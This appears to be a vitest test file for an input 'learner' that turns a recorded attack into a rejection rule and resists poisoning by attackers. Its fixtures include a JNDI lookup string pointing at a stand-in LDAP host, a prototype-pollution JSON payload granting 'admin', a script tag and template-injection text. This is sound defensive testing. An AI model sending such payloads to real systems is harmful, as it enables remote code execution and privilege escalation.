import { describe, expect, test } from "vitest";
import { type Case, type Input, learn } from "./learner.test-support.ts";

const payment = (_caller: string, index: number) => ({ account: index, amount: 10 + index });
const comment = (_caller: string, index: number) => ({ text: `nice words ${index}` });
const hasPrototype = (value: Input): boolean =>
  typeof value === "object" &&
  value !== null &&
  Object.entries(value).some(([key, inner]) => key === "__proto__" || hasPrototype(inner));

describe("generalising", () => {
  test("a negative amount becomes a range, without the red herrings", () => {
    const attack = { account: 3, amount: -70, note: "<script>", tags: [1, 2, 3] };
    const { lesson, fateOf } = learn({ usual: payment, attack, fails: ({ amount }) => amount < 0 });
    expect(lesson?.guilty).toEqual([{ pointer: "/amount", reason: "amount <= -0.01" }]);
    expect(Object.keys(JSON.parse(lesson?.reducedInput ?? ""))).toEqual(["account", "amount"]);
    expect([-1e12, -1, 0, 1e12].map((amount) => fateOf({ account: 9, amount }))).toEqual([
      "rejected",
      "rejected",
      "ordinary",
      "ordinary",
    ]);
  });

  test("a range is closed where larger values pass", () => {
    const { fateOf } = learn({
      usual: payment,
      attack: { account: 1, amount: 500 },
      fails: ({ amount }) => amount >= 400 && amount < 1_000,
    });
    expect(fateOf({ amount: 450 })).toBe("rejected");
    expect([399, 1_000, 1e9].map((amount) => fateOf({ amount }))).not.toContain("rejected");
  });

  test("a length limit is found exactly", () => {
    const { fateOf } = learn({
      usual: comment,
      attack: { text: "A".repeat(9_000) },
      fails: ({ text }) => text.length > 200,
    });
    expect(fateOf({ text: "z".repeat(201) })).toBe("rejected");
    expect(fateOf({ text: "A".repeat(200) })).not.toBe("rejected");
  });

  test("a key is matched at any depth", () => {
    const usual = () => ({ options: { colour: "red" } });
    const attack = JSON.parse('{"options":{"colour":"red","a":{"__proto__":{"admin":true}}}}');
    const { fateOf } = learn({ usual, attack, fails: ({ options }) => hasPrototype(options) });
    expect(fateOf(JSON.parse('{"options":{"p":{"q":{"r":{"__proto__":{"x":1}}}}}}'))).toBe("rejected");
    expect(fateOf({ options: { colour: "__proto__" } })).toBe("ordinary");
  });

  test("tokens are matched in the cases and encodings that fail", () => {
    const fails = ({ text }: Input) => /\$\{jndi:/i.test(unescape(text));
    const { fateOf } = learn({
      usual: comment,
      attack: { text: "hello $" + "{jndi:ldap://host.example/a} there" },
      fails,
    });
    for (const text of ["$" + "{JNDI:rmi://x}", "a%24%7bjndi%3adns"]) expect(fateOf({ text })).toBe("rejected");
    expect(fateOf({ text: "&#36;&#123;jndi&#58;" })).toBe("suspect");
    expect(fateOf({ text: "it costs $5" })).not.toBe("rejected");
  });

  test("repeated characters become a run of a minimum length", () => {
    const { fateOf } = learn({
      usual: comment,
      attack: { text: `so ${"(".repeat(400)}` },
      fails: ({ text }) => /\({50}/.test(text),
    });
    expect(fateOf({ text: `x${"(".repeat(70)}y` })).toBe("rejected");
    expect(fateOf({ text: "(".repeat(49) })).not.toBe("rejected");
  });

  test.each<[string, Case, Input, Input]>([
    [
      "a type",
      { usual: payment, attack: { account: 1, amount: "12" }, fails: ({ amount }) => typeof amount === "string" },
      { amount: "x" },
      { amount: 12 },
    ],
    [
      "an unknown field",
      { usual: payment, attack: { account: 1, amount: 1, role: 1 }, fails: (input) => Object.keys(input).length > 2 },
      { amount: 1, other: 2 },
      { amount: 1 },
    ],
    [
      "two equal fields",
      {
        usual: (_, from) => ({ from, to: from + 50 }),
        attack: { from: 70, to: 70 },
        fails: ({ from, to }) => from === to,
      },
      { from: 8, to: 8 },
      { from: 70, to: 71 },
    ],
    [
      "another caller's name",
      { usual: (owner) => ({ owner }), attack: { owner: "bob" }, fails: ({ owner }, caller) => owner !== caller },
      { owner: "cat" },
      { owner: "trudy" },
    ],
  ])("%s is recognised", (_name, example, variant, honest) => {
    const { fateOf } = learn(example);
    expect([fateOf(variant), fateOf(honest)]).toEqual(["rejected", "ordinary"]);
  });

  test("a huge attack that needs all of its parts stays within the budget", () => {
    const list = Array.from({ length: 3_000 }, (_, index) => index);
    const { probes, fateOf } = learn({
      usual: () => ({ list: [1] }),
      attack: { list },
      fails: (input) => input.list.length > 2_900,
    });
    expect(probes).toBeLessThan(200);
    expect([fateOf({ list }), fateOf({ list: [1, 2] })]).toEqual(["rejected", "ordinary"]);
  });
});

describe("poisoning", () => {
  const attack = { account: 99, amount: 900 };

  test.each<[string, Partial<Case>]>([
    ["only for the attacker", { fails: ({ amount }, caller) => amount > 500 && caller === "mallory" }],
    ["only on the attacker's data", { fails: ({ amount, account }) => amount > 500 && account === 99 }],
    ["for everybody, but nobody else has used the operation", { callers: [] }],
    ["for everybody, but accomplices got a match verified", { seeded: [{ account: 1, amount: 2_000 }] }],
  ])("an input that fails %s is suspected and not rejected", (_name, changes) => {
    const { fateOf } = learn({ usual: payment, attack, fails: ({ amount }) => amount > 500, ...changes });
    expect(fateOf({ account: 99, amount: 950 })).toBe("suspect");
  });

  test.each([
    ["numbers", (index: number) => index],
    ["names", (index: number) => `account-${index}`],
  ])("a verified look-alike hides neither the guilty text nor other accounts, with %s as accounts", (_name, named) => {
    const { fateOf } = learn({
      usual: (_caller, index) => ({ account: named(index), text: `nice words ${index}` }),
      attack: { account: named(99), text: "see {{config}} here" },
      seeded: [{ account: named(77), text: "a {{name}} b" }],
      fails: ({ account, text }) => text.includes("{{") && account !== named(77),
    });
    expect(fateOf({ account: named(3), text: "{{secret}}" })).not.toBe("ordinary");
    expect(fateOf({ account: named(99), text: "nice words" })).toBe("ordinary");
  });

  test("nothing is learned from an attack that no longer fails", () => {
    expect(learn({ usual: payment, attack, fails: () => false }).lesson).toBeUndefined();
  });
});
